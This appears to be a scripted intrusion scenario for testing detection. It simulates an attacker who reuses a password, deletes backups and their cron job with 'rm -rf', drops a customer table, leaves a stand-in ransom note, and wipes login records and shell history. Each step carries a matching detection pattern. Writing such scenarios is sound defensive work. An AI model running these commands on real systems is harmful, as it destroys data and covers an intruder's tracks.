# A stranger logs in with Ben's reused password, deletes the backups on app-1, empties the database on db-1, and leaves a ransom note.
# This follows reports of extortion in which the data is only deleted, although the note claims that it was copied. The data is made up.
FROM=203.0.113.36 WORD=made-up-12 DB=/var/lib/shop/shop.db
joins $FROM
for host in app-1 db-1; do on $host "echo ben:$WORD | chpasswd"; done
on app-1 'mkdir /var/backups/weekly; for week in 1 2 3; do seq 50000 | gzip >/var/backups/weekly/shop-$week.sql.gz; done'
settle true

entry app-1 $FROM
entry db-1 $FROM
reached app-1 db-1
password ben

step app-1 ben yes "$FROM" "logs in from $FROM with Ben's password"
session app-1 "$FROM|/var/backups|cron\.d/backup"
login by_password $FROM $WORD ben app-1 -tt
step app-1 ben yes 'cron\.d|/var/backups' "looks for the backups"
typed 'df -h; ls /etc/cron.d'
typed 'cat /etc/cron.d/backup'
typed 'ls -lR /var/backups'
step app-1 ben yes '\brm\b.*(/var/backups|cron\.d/backup)' "deletes the backups and their job"
typed 'sudo rm -rf /var/backups/* /etc/cron.d/backup'
logout
step db-1 ben yes "$FROM" "logs in on db-1 with the same password"
session db-1 "$FROM|sqlite3|RECOVER"
login by_password $FROM $WORD ben db-1 -tt
typed 'sudo -i'
typed "sqlite3 $DB .tables 'select count(*) from customers'"
step db-1 root untimed 'drop table|shop\.db' "drops the customers from a root shell"
typed "sqlite3 $DB 'drop table customers; vacuum'"
step db-1 root yes 'RECOVER|/etc/motd' "leaves a note beside the database and in /etc/motd"
typed "echo 'This is an inert stand-in for a ransom note.' | tee /var/lib/shop/RECOVER_YOUR_DATA.txt >/etc/motd"
step db-1 root yes 'wtmp|btmp|bash_history' "empties the record of logins, and drops the histories"
typed ': >/var/log/wtmp; : >/var/log/btmp; history -c; exit'
logout 'history -c; exit'
test -s "$(root_of db-1)/var/lib/shop/RECOVER_YOUR_DATA.txt"
alert db-1 "The shop cannot find the table of customers"

their_addresses $FROM
known_password $WORD ben app-1
known_password $WORD ben db-1
left db-1 file /var/lib/shop/RECOVER_YOUR_DATA.txt
# Nothing of the team's text is left in this file.
left db-1 file /etc/motd
